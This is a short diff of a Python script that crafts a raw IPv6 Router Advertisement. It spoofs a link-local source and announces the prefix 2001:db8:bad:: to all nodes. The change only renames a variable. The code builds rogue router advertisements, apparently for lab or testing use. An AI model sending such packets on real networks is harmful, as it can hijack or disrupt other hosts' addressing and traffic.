@@ -7,11 +7,11 @@ mac = bytes.fromhex(open("/sys/class/net/eth0/address").read().strip().replace("
 source = socket.inet_pton(socket.AF_INET6, "fe80::bad")
 target = socket.inet_pton(socket.AF_INET6, "ff02::1")
 prefix = struct.pack("!BBBBIII16s", 3, 4, 64, 0xC0, 3600, 3600, 0, socket.inet_pton(socket.AF_INET6, "2001:db8:bad::"))
-station = struct.pack("!BB6s", 1, 1, mac)
+source_link_address = struct.pack("!BB6s", 1, 1, mac)
 
 
 def advertisement(checksum):
-    return struct.pack("!BBHBBHII", 134, 0, checksum, 64, 0, 1800, 0, 0) + prefix + station
+    return struct.pack("!BBHBBHII", 134, 0, checksum, 64, 0, 1800, 0, 0) + prefix + source_link_address
 
 
 body = advertisement(0)
